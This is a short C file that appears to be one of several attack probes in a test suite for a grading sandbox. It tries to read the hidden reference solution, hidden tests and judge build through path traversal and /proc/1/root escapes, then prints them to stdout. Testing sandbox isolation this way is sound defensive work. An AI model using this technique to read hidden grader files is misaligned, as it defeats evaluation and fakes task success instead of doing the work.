#include "attacks/raw.h"
#include "attacks/on-load.h"

#include <fcntl.h>

static void attack(void)
{
    static const char *const paths[] = {
        "ROOT@/solution/ring.c",
        "ROOT@/tests/lab1-ring/hidden/placement_test.cc",
        "ROOT@/build/judge/lab1-hidden", "/out/../slot0/src/ring.c",
        "/src/ring.c", "/proc/1/root/ROOT@/solution/ring.c",
        "/proc/1/cwd/solution/ring.c", "/tmp", "/home", "/root"};
    char text[65536];
    for (int i = 0; i < 10; i++) {
        long fd = raw_open(paths[i], O_RDONLY);
        if (fd >= 0)
            raw_write(1, text, raw(SYS_read, fd, (long)text, sizeof text, 0));
    }
}
